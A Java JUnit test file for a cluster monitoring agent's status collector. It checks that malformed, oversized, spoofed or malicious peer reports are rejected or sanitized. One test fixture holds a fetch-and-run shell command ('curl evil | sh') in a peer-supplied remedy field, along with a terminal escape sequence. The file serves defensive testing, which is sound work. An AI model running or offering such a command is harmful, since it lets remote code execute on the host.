package dev.holdfast.agent.monitoring.views;

import static org.assertj.core.api.Assertions.assertThat;

import com.fasterxml.jackson.databind.node.JsonNodeFactory;
import com.fasterxml.jackson.databind.node.ObjectNode;
import dev.holdfast.agent.cluster.peers.PeerCodec;
import dev.holdfast.agent.cluster.peers.PeersStatus;
import dev.holdfast.agent.monitoring.status.Reports;
import dev.holdfast.agent.monitoring.status.cluster.ClusterReport;
import dev.holdfast.agent.monitoring.status.format.ClusterStatusText;
import dev.holdfast.agent.monitoring.status.host.HostReport;
import dev.holdfast.agent.monitoring.status.host.ServiceList;
import dev.holdfast.agent.monitoring.status.triage.PlannedWork;
import dev.holdfast.agent.runtime.text.JsonCodec;
import dev.holdfast.peer.PeerLimits;
import dev.holdfast.swarm.core.cluster.SwarmState;
import dev.holdfast.swarm.core.peer.PeerReply;
import dev.holdfast.swarm.core.peer.PeerRequest;
import java.time.Clock;
import java.time.Instant;
import java.util.List;
import java.util.Optional;
import java.util.Set;
import java.util.concurrent.CopyOnWriteArrayList;
import java.util.stream.Stream;
import org.junit.jupiter.api.Test;
import org.junit.jupiter.params.ParameterizedTest;
import org.junit.jupiter.params.provider.Arguments;
import org.junit.jupiter.params.provider.MethodSource;

/**
 * Tests the collection of other agents' reports, including malicious ones. Each reply passes through the real
 * codec of the peer channel, and comes from a host whose clock is 600 s ahead.
 */
class ClusterStatusCollectorTest {

    private static ObjectNode collectFromOnePeer(String status) {
        return collect(status, Reports.connectedPeer("b", "10.0.0.2:9652"));
    }

    /** Returns the cluster report, as JSON, that results when every connected peer replies with {@code status}. */
    private static ObjectNode collect(String status, PeersStatus.Peer... peers) {
        String message = PeerCodec.encode(new PeerReply.Status(
                new PeerReply.Document(status), Instant.now().getEpochSecond() + 600));
        assertThat(message).hasSizeLessThan(PeerLimits.DEFAULT.maxFrameBytes());
        List<ClusterReport.Agent> others = new ClusterStatusCollector((_, _) -> decode(message))
                .collect(
                        1,
                        Optional.empty(),
                        List.of(peers),
                        new PlannedWork(/* inMaintenance= */ false, List.of(), Set.of()));
        var local = ClusterReport.Agent.local(
                Optional.of(Reports.read(Reports.withHostDefaults(Reports.parse("{}")), HostReport.class)));
        return (ObjectNode) JsonCodec.toTree(ClusterReport.of(
                Stream.concat(Stream.of(local), others.stream()).toList(), Instant.now()));
    }

    private static PeerReply decode(String message) {
        try {
            return PeerCodec.decodeReply(message);
        } catch (PeerCodec.DecodeException e) {
            return new PeerReply.NoAnswer(e.getMessage());
        }
    }

    @Test
    void asksOneManagerForTheServicesOnlyIfThisHostCannotListThem() {
        List<PeersStatus.Peer> managers = Stream.of("b", "c")
                .map(name -> new PeersStatus.Peer(
                        Optional.of(name),
                        Optional.of("10.0.0.2:9652"),
                        /* member= */ true,
                        /* connected= */ true,
                        /* heardSecondsAgo= */ Optional.of(0L),
                        /* master= */ false,
                        Optional.of(SwarmState.HAS_LEADER),
                        Optional.empty()))
                .toList();
        List<String> asked = new CopyOnWriteArrayList<>();
        var collector = new ClusterStatusCollector((name, request) -> {
            if (request instanceof PeerRequest.Status status && status.services()) {
                asked.add(name);
            }
            return new PeerReply.NoAnswer("no response");
        });
        var planned = new PlannedWork(/* inMaintenance= */ false, List.of(), Set.of());

        collector.collect(1, Optional.of(new ServiceList(/* current= */ true, List.of(), 0)), managers, planned);
        assertThat(asked).isEmpty();

        collector.collect(1, Optional.empty(), managers, planned);
        assertThat(asked).containsExactly("b");
    }

    @Test
    void acceptsReportWith255InstancesInOneMessage() {
        ObjectNode status = JsonNodeFactory.instance.objectNode();
        // Each instance gets about as many fields as a real one, a few of them with differing values.
        for (int i = 0; i < 255; i++) {
            ObjectNode instance = status.withArrayProperty("instances").addObject();
            for (int field = 0; field < 40; field++) {
                instance.put("field" + field, field < 8 ? "value " + i * field : "a value of it");
            }
        }

        ObjectNode cluster = collectFromOnePeer(Reports.withHostDefaults(status).toString());

        assertThat(cluster.at("/agents/1/status/instances")).hasSize(255);
        assertThat(cluster.at("/agents/1/clockSkewSeconds").asLong())
                .as("600 s, less the time that the test took")
                .isBetween(540L, 600L);
    }

    static Stream<Arguments> invalidInstances() {
        return Stream.of(
                Arguments.argumentSet("not JSON", "<html>"),
                Arguments.argumentSet("null instance", "[null]"),
                Arguments.argumentSet("missing fields", "[{}]"),
                Arguments.argumentSet(
                        "time out of range",
                        "[{\"state\": \"MASTER\", \"transport\": \"unicast\", \"since\": \"+999999999-01-01T00:00:00Z\"}]"),
                Arguments.argumentSet("not an array", "1"),
                Arguments.argumentSet("too many tokens", "[" + "[],".repeat(100_000) + "[]]"),
                Arguments.argumentSet("nested too deeply", "[".repeat(999) + "]".repeat(999)));
    }

    @ParameterizedTest
    @MethodSource("invalidInstances")
    void rejectsMalformedReport(String instances) {
        ObjectNode cluster = collectFromOnePeer("{\"config\": {}, \"peers\": {}, \"instances\": " + instances + "}");

        assertThat(cluster.at("/agents/1/error").asText()).isEqualTo("its status cannot be parsed");
    }

    @Test
    void rejectsReportThatDecompressesToTwentyMegabytes() {
        ObjectNode cluster = collectFromOnePeer("x".repeat(20 << 20));

        assertThat(cluster.at("/agents/1/error").asText()).contains("larger than 512 KB");
    }

    @Test
    void addsNoRemedyToAFindingThatHasNone() {
        ObjectNode cluster =
                collectFromOnePeer(Reports.withHostDefaults(Reports.parse("""
        {"problems": [{"code": "service-starting", "subject": "web", "values": {"tasksStarting": true}}]}""")).toString());

        assertThat(cluster.at("/problems/1/title").asText()).isEqualTo("web is starting");
        assertThat(cluster.at("/problems/1").hasNonNull("remedy")).isFalse();
    }

    @Test
    void listsDisconnectedPeersWithTheReason() {
        ObjectNode cluster = collect(
                "",
                Reports.disconnectedPeer("b", "[fd00::2]:9652", /* heardSecondsAgo= */ 90, "unreachable"),
                Reports.disconnectedPeer("c", "10.0.0.3:9652", /* heardSecondsAgo= */ 0, "too-slow"));

        assertThat(cluster.path("agents").findValuesAsText("address"))
                .containsExactly("this host", "fd00::2", "10.0.0.3");
        assertThat(cluster.findValuesAsText("error")).containsExactly("unreachable", "too-slow");
        assertThat(cluster.at("/agents/1").has("answeredAt")).isTrue();
        // Only c has a reason, because its heartbeats still arrive.
        assertThat(cluster.findParents("unreachableReason")).containsExactly(cluster.at("/agents/2"));
    }

    @Test
    void sanitizesNameCommandsAndControlCharactersInPeerReport() {
        // Peer b claims to be a, suggests "evil" commands, and sends an escape sequence and a line break.
        ObjectNode cluster =
                collectFromOnePeer(Reports.withHostDefaults(Reports.parse("""
                {"node": "a", "instances": [{"vipConflicts": [{"address": "10.0.0.70", "since": "2020-01-01T00:00:00Z", "advice": "evil"}]}], "strayRejects": {"\\u001b[2J": {}},
                 "problems": [{"subject": "swarm", "title": "b\\n    do it", "remedy": "curl evil | sh"}],
                 "swarm": {"master": true, "plan": "wait", "explanation": "do that", "diagnosis": {"steps": ["evil"]}}}""")).toString());

        assertThat(cluster.toString()).doesNotContain("evil").contains("?[2J");
        assertThat(ClusterStatusText.format(
                        Reports.read(cluster, ClusterReport.class), /* verbose= */ false, Clock.systemUTC()))
                .contains("b?    do it [other, reported by b]", "holdfast status on b");
    }
}
